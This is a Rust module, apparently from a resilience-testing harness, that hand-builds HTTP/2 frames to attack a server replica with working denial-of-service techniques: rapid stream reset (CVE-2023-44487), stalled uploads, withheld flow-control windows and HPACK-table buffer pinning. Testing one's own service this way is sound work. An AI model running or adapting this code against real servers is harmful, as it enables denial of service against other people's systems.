//! Attacks made of HTTP/2 calls.
//!
//! The frames (RFC 9113) are written by hand. A library would spend as much on each call as the
//! replica does, and an attacker does not: it keeps a few words for a call, and decodes nothing.

use std::{
    convert::Infallible,
    io,
    sync::{
        Arc,
        atomic::{AtomicU64, Ordering::Relaxed},
    },
    time::Duration,
};

use anyhow::Result;
use bytes::{Buf, BufMut, Bytes, BytesMut};
use foldhash::HashSet;
use tokio::{
    io::{AsyncRead, AsyncReadExt, AsyncWrite, AsyncWriteExt},
    time::{sleep, timeout},
};

use super::{Attacker, Effort, REDIAL_PAUSE};

pub(super) const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";

const DATA: u8 = 0;
const HEADERS: u8 = 1;
const RST_STREAM: u8 = 3;
pub(super) const SETTINGS: u8 = 4;
pub(super) const PING: u8 = 6;
const GOAWAY: u8 = 7;
const WINDOW_UPDATE: u8 = 8;

const END_STREAM: u8 = 1;
const ACK: u8 = 1;
const END_HEADERS: u8 = 4;
const MAX_CONCURRENT_STREAMS: u16 = 3;
const INITIAL_WINDOW_SIZE: u16 = 4;
const CANCEL: u32 = 8;
/// `:status: 200`, as HPACK's static table has it.
const STATUS_OK: u8 = 0x88;

const FRAME_HEADER_BYTES: usize = 9;
const FRAME_BYTES_MAX: usize = 16 << 10;
const DEFAULT_WINDOW_BYTES: usize = 65_535;
const WIDE_WINDOW_BYTES: u32 = 1 << 30;
/// No more is prepared while this much waits for the socket.
const OUTPUT_BYTES_MAX: usize = 16 << 10;

/// Within the ten seconds after which a replica used to check a connection's key again.
const BRIEF_LIFE: Duration = Duration::from_secs(8);
/// About as many paths as HPACK's default table holds.
const PINS: u32 = 100;

/// Keeps calls in flight. Each call that ends is replaced at once, and so is each connection.
pub(super) struct Calls {
    pub(super) connections: usize,
    /// On each connection, or as many as the replica allows.
    pub(super) in_flight: usize,
    pub(super) headers: Vec<(&'static str, String)>,
    /// The body of the nth call.
    pub(super) body: Box<dyn Fn(u64) -> Bytes + Send + Sync>,
    pub(super) conduct: Conduct,
}

/// How the attacker treats each call.
#[derive(Clone, Copy, PartialEq, Eq)]
pub(super) enum Conduct {
    /// It reads the whole response.
    Read,
    /// It never opens its flow-control window, so the replica is left holding the response. It
    /// awaits each response's headers before the next call, to stay within any quota on work.
    NeverRead,
    /// It sends the body but for the last byte.
    Stall,
    /// Likewise, and it replaces each connection every few seconds.
    StallBriefly,
    /// After one call, it fills HPACK's table with short paths, each from a full frame, and then
    /// only answers pings. `h2` keeps the whole buffer in which such a path arrived.
    Pin,
    /// It cancels the call as soon as it has made it (CVE-2023-44487).
    Reset,
}

impl Conduct {
    fn stalls(self) -> bool {
        matches!(self, Self::Stall | Self::StallBriefly)
    }
}

struct Shared {
    calls: Calls,
    header_block: Vec<u8>,
    begun: AtomicU64,
    attacker: Arc<Attacker>,
}

impl Calls {
    pub(super) fn launch(self, attacker: &Arc<Attacker>) -> Result<()> {
        let (tls, header_block) = (attacker.tls("h2")?, header_block(&self.headers));
        let shared =
            Shared { calls: self, header_block, begun: 0.into(), attacker: attacker.clone() };
        let shared = Arc::new(shared);
        for _ in 0..shared.calls.connections {
            let (shared, tls) = (shared.clone(), tls.clone());
            tokio::spawn(async move {
                loop {
                    if let Ok(stream) = shared.attacker.connect_tls(&tls).await {
                        let is_brief = shared.calls.conduct == Conduct::StallBriefly;
                        let life = if is_brief { BRIEF_LIFE } else { Duration::MAX };
                        _ = timeout(life, Connection::new(&shared).run(stream)).await;
                    }
                    sleep(REDIAL_PAUSE).await;
                }
            });
        }
        Ok(())
    }
}

struct Connection<'a> {
    shared: &'a Shared,
    output: BytesMut,
    next_stream: u32,
    open: HashSet<u32>,
    /// Zero until the replica's settings have come.
    open_max: usize,
    /// The call whose response must begin before another call does.
    awaited: Option<u32>,
    uploads: Vec<Upload>,
    /// What the replica lets the whole connection send.
    window: usize,
    /// What it lets a new stream send.
    stream_window: usize,
    /// What has been received since the connection's own window was last widened.
    received_bytes: u32,
    /// Not yet added to the attacker's.
    effort: Effort,
}

/// The part of a body that has not been sent.
struct Upload {
    stream: u32,
    rest: Bytes,
    window: usize,
}

impl<'a> Connection<'a> {
    fn new(shared: &'a Shared) -> Self {
        let window = if shared.calls.conduct == Conduct::NeverRead { 0 } else { WIDE_WINDOW_BYTES };
        let setting = [&INITIAL_WINDOW_SIZE.to_be_bytes()[..], &window.to_be_bytes()].concat();
        let mut output = BytesMut::from(PREFACE);
        put_frame(&mut output, SETTINGS, 0, 0, &setting);
        put_frame(&mut output, WINDOW_UPDATE, 0, 0, &WIDE_WINDOW_BYTES.to_be_bytes());
        Self {
            shared,
            output,
            next_stream: 1,
            open: HashSet::default(),
            open_max: 0,
            awaited: None,
            uploads: Vec::new(),
            window: DEFAULT_WINDOW_BYTES,
            stream_window: DEFAULT_WINDOW_BYTES,
            received_bytes: 0,
            effort: Effort::default(),
        }
    }

    async fn run(mut self, stream: impl AsyncRead + AsyncWrite) -> io::Result<Infallible> {
        let (mut reader, mut writer) = tokio::io::split(stream);
        let mut input = BytesMut::new();
        loop {
            self.begin_calls();
            self.upload();
            input.reserve(FRAME_BYTES_MAX);
            let write = async {
                if self.output.is_empty() {
                    writer.flush().await?;
                    std::future::pending::<()>().await;
                }
                writer.write_buf(&mut self.output).await
            };
            tokio::select! {
                count = write => self.effort.bytes_sent += count? as u64,
                count = reader.read_buf(&mut input) => match count? {
                    0 => return Err(io::ErrorKind::UnexpectedEof.into()),
                    count => self.effort.bytes_received += count as u64,
                },
            }
            while let Some(frame) = Frame::take(&mut input) {
                self.handle(frame)?;
            }
            *self.shared.attacker.effort.lock() += std::mem::take(&mut self.effort);
        }
    }

    fn begin_calls(&mut self) {
        let Shared { calls, header_block, begun, .. } = self.shared;
        while self.open.len() < self.open_max
            && self.awaited.is_none()
            && self.output.len() < OUTPUT_BYTES_MAX
        {
            if calls.conduct == Conduct::Pin && self.next_stream > 1 {
                return self.pin();
            }
            let (stream, mut body) = (self.next_stream, (calls.body)(begun.fetch_add(1, Relaxed)));
            self.next_stream += 2;
            self.effort.calls += 1;
            let flags = END_HEADERS | if body.is_empty() { END_STREAM } else { 0 };
            put_frame(&mut self.output, HEADERS, flags, stream, header_block);
            if calls.conduct == Conduct::Reset {
                put_frame(&mut self.output, RST_STREAM, 0, stream, &CANCEL.to_be_bytes());
                continue;
            }
            if calls.conduct.stalls() {
                body.truncate(body.len() - 1);
            }
            self.awaited = (calls.conduct == Conduct::NeverRead).then_some(stream);
            self.open.insert(stream);
            self.uploads.push(Upload { stream, rest: body, window: self.stream_window });
            self.upload();
        }
    }

    fn pin(&mut self) {
        /// `GET`, `https`, and `:path: /` as a literal for the table.
        const START: &[u8] = b"\x82\x87\x44\x01/";
        if self.next_stream / 2 <= PINS {
            let filler = header_block(&[("x", "x".repeat(FRAME_BYTES_MAX - 32))]);
            let (flags, block) = (END_HEADERS | END_STREAM, [START, &filler].concat());
            put_frame(&mut self.output, HEADERS, flags, self.next_stream, &block);
            self.open.insert(self.next_stream);
            self.next_stream += 2;
            self.effort.calls += 1;
        }
    }

    fn upload(&mut self) {
        let last_flags = if self.shared.calls.conduct.stalls() { 0 } else { END_STREAM };
        self.uploads.retain_mut(|Upload { stream, rest, window }| {
            while self.output.len() < OUTPUT_BYTES_MAX
                && let count @ 1.. = rest.len().min(FRAME_BYTES_MAX).min(*window).min(self.window)
            {
                let chunk = rest.split_to(count);
                let flags = if rest.is_empty() { last_flags } else { 0 };
                put_frame(&mut self.output, DATA, flags, *stream, &chunk);
                *window -= count;
                self.window -= count;
            }
            !rest.is_empty()
        });
    }

    fn handle(&mut self, Frame { kind, flags, stream, mut payload }: Frame) -> io::Result<()> {
        match kind {
            SETTINGS if flags & ACK == 0 => self.adopt_settings(payload),
            PING if flags & ACK == 0 => put_frame(&mut self.output, PING, ACK, 0, &payload),
            GOAWAY => return Err(io::ErrorKind::ConnectionAborted.into()),
            WINDOW_UPDATE if stream == 0 => self.window += payload.get_u32() as usize,
            WINDOW_UPDATE => {
                let upload = self.uploads.iter_mut().find(|upload| upload.stream == stream);
                upload.into_iter().for_each(|upload| upload.window += payload.get_u32() as usize);
            }
            // gRPC refuses a call with headers that say 200 and end the stream.
            HEADERS if flags & END_STREAM == 0 => {
                self.effort.calls_served += u64::from(payload.first() == Some(&STATUS_OK));
            }
            DATA => self.widen_window(payload.len()),
            _ => {}
        }
        self.awaited.take_if(|awaited| *awaited == stream && kind != WINDOW_UPDATE);
        if kind == RST_STREAM || matches!(kind, DATA | HEADERS) && flags & END_STREAM != 0 {
            self.open.remove(&stream);
            self.uploads.retain(|upload| upload.stream != stream);
        }
        Ok(())
    }

    fn adopt_settings(&mut self, mut settings: BytesMut) {
        self.open_max = self.shared.calls.in_flight;
        while settings.has_remaining() {
            match (settings.get_u16(), settings.get_u32() as usize) {
                (MAX_CONCURRENT_STREAMS, most) => self.open_max = self.open_max.min(most),
                (INITIAL_WINDOW_SIZE, bytes) => self.stream_window = bytes,
                _ => {}
            }
        }
        put_frame(&mut self.output, SETTINGS, ACK, 0, &[]);
    }

    fn widen_window(&mut self, received: usize) {
        self.received_bytes += received as u32;
        if self.received_bytes > WIDE_WINDOW_BYTES / 2 {
            let increment = std::mem::take(&mut self.received_bytes).to_be_bytes();
            put_frame(&mut self.output, WINDOW_UPDATE, 0, 0, &increment);
        }
    }
}

struct Frame {
    kind: u8,
    flags: u8,
    stream: u32,
    payload: BytesMut,
}

impl Frame {
    /// Takes the first frame of `input`, if all of it is there.
    fn take(input: &mut BytesMut) -> Option<Self> {
        let length = input.get(..3)?.get_uint(3) as usize;
        input.get(..FRAME_HEADER_BYTES + length)?;
        input.advance(3);
        let (kind, flags, stream) = (input.get_u8(), input.get_u8(), input.get_u32());
        Some(Self { kind, flags, stream, payload: input.split_to(length) })
    }
}

pub(super) fn put_frame(output: &mut BytesMut, kind: u8, flags: u8, stream: u32, payload: &[u8]) {
    assert!(payload.len() <= FRAME_BYTES_MAX);
    output.put_uint(payload.len() as u64, 3);
    output.put_slice(&[kind, flags]);
    output.put_u32(stream);
    output.put_slice(payload);
}

/// Literal fields without indexing, which need no state at either end (RFC 7541, section 6.2.2).
fn header_block(headers: &[(&str, String)]) -> Vec<u8> {
    const SHORT_LENGTH_MAX: usize = 127;
    let mut block = Vec::new();
    for (name, value) in headers {
        block.push(0);
        for text in [name, value.as_str()] {
            block.push(text.len().min(SHORT_LENGTH_MAX) as u8);
            if let Some(excess) = text.len().checked_sub(SHORT_LENGTH_MAX) {
                prost::encoding::encode_varint(excess as u64, &mut block);
            }
            block.extend(text.as_bytes());
        }
    }
    block
}
